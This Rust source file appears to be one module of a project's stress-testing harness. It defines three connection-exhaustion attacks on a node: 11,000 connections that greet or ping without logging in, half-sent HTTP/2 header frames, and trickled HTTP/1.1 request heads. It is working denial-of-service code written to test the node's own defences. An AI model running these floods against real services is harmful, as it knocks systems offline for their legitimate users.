//! Exhausts a node's connection slots with unauthenticated connections.

use std::io::{ErrorKind, Read, Write};
use std::net::TcpStream;

use anyhow::Result;
use wire::codec::Codec;
use wire::limits::{PROTOCOL_VERSION, WATCH_PREFACE};
use wire::v2::request::{Hello, Nothing};
use wire::v2::{FromClient, Request};

use super::{Attack, AttackFn};
use crate::attack::AttackContext;
use crate::bounds::POLL_INTERVAL;
use crate::clients::{ATTACKER, dial};

pub(super) const MIXED: Attack = Attack {
    name: "connection-slots",
    about: "11 000 connections that greet, wait or ping, and never log in",
    accounts: 0,
    prepare: |_| Ok(flood(mixed()?)),
};

pub(super) const HALF_HEADERS: Attack = Attack {
    name: "half-headers",
    about: "11 000 HTTP/2 connections with half of a header of 15 KB each",
    accounts: 0,
    prepare: |_| Ok(flood(vec![half_header()])),
};

pub(super) const HALF_REQUESTS: Attack = Attack {
    name: "half-requests",
    about: "11 000 HTTP/1.1 connections that trickle a request head of 7 KB and more",
    accounts: 0,
    prepare: |_| {
        let first = [b"GET / HTTP/1.1\r\nCookie: ".as_slice(), &[b'x'; 7000]].concat();
        Ok(flood(vec![Kind { first, again: b"x".to_vec() }]))
    },
};

/// Number of connections, more than a node serves.
const CONNECTIONS: usize = 11_000;

/// Most connections in the whole attack. Those that the node ends are made again.
const CONNECTIONS_MAX: usize = 50_000;

/// Number of connections made between two checks of the existing ones.
const STEP: usize = 500;

/// Bytes of the header that is never finished. An HTTP/2 frame has at most 16 KiB.
const HEADER_BYTES: u16 = 15_000;

/// Bytes that a connection sends first, and bytes that it repeats.
struct Kind {
    first: Vec<u8>,
    again: Vec<u8>,
}

fn mixed() -> Result<Vec<Kind>> {
    let mut greeting = Vec::new();
    let hello = Request::Hello(Hello { samira: PROTOCOL_VERSION, client: "dos", ..Default::default() });
    Codec::Json2.encode_v2(&FromClient { id: 1, request: Some(hello) }, &mut greeting)?;
    let mut ping = Vec::new();
    Codec::Json2.encode_v2(&FromClient { id: 2, request: Some(Request::Ping(Nothing {})) }, &mut ping)?;
    let legacy = br#"{"client_id": "dos", "message": "connection_request"}"#;
    Ok(vec![
        Kind { first: greeting, again: ping },
        Kind { first: legacy.to_vec(), again: b" ".to_vec() },
        Kind { first: b"PRI ".to_vec(), again: Vec::new() },
        Kind { first: vec![WATCH_PREFACE], again: Vec::new() },
    ])
}

/// The beginning of HTTP/2, and a header field without the end of its block.
fn half_header() -> Kind {
    const HEADERS: u8 = 1;
    const SETTINGS: u8 = 4;
    let frame = |kind: u8, stream: u8, content: &[u8]| {
        let [a, b] = u16::try_from(content.len()).expect("a frame has at most 16 KiB").to_be_bytes();
        [&[0, a, b, kind, 0, 0, 0, 0, stream], content].concat()
    };
    // A literal field named "a", whose length takes three bytes (RFC 7541, section 5.1).
    let length = HEADER_BYTES - 127;
    let mut field = vec![0, 1, b'a', 127, (length % 128) as u8 | 128, (length / 128) as u8];
    field.resize(field.len() + usize::from(HEADER_BYTES), b'x');
    let first =
        [b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n", &frame(SETTINGS, 0, &[])[..], &frame(HEADERS, 1, &field)].concat();
    Kind { first, again: Vec::new() }
}

fn flood(kinds: Vec<Kind>) -> AttackFn {
    Box::new(move |ctx| run_attack(ctx, &kinds))
}

fn run_attack(ctx: &AttackContext<'_>, kinds: &[Kind]) -> String {
    let mut held: Vec<(TcpStream, usize)> = Vec::new();
    let (mut made, mut most) = (0, 0);
    while !ctx.is_over() {
        for _ in 0..STEP.min(CONNECTIONS - held.len()).min(CONNECTIONS_MAX - made) {
            let kind = made % kinds.len();
            made += 1;
            if let Ok(stream) = dial(ATTACKER, ctx.target())
                && stream.set_nonblocking(true).is_ok()
                && (&stream).write_all(&kinds[kind].first).is_ok()
            {
                held.push((stream, kind));
            }
        }
        // Connections that the node has ended are given up.
        held.retain_mut(|(stream, kind)| is_open(stream) && stream.write_all(&kinds[*kind].again).is_ok());
        most = most.max(held.len());
        ctx.sleep(POLL_INTERVAL);
    }
    format!("{made} connections made, {most} held at once, {} at the end", held.len())
}

/// Reads the bytes that have arrived, and returns whether the connection is still open.
fn is_open(stream: &mut TcpStream) -> bool {
    match stream.read(&mut [0; 4096]) {
        Ok(0) => false,
        Ok(_) => true,
        Err(error) => error.kind() == ErrorKind::WouldBlock,
    }
}
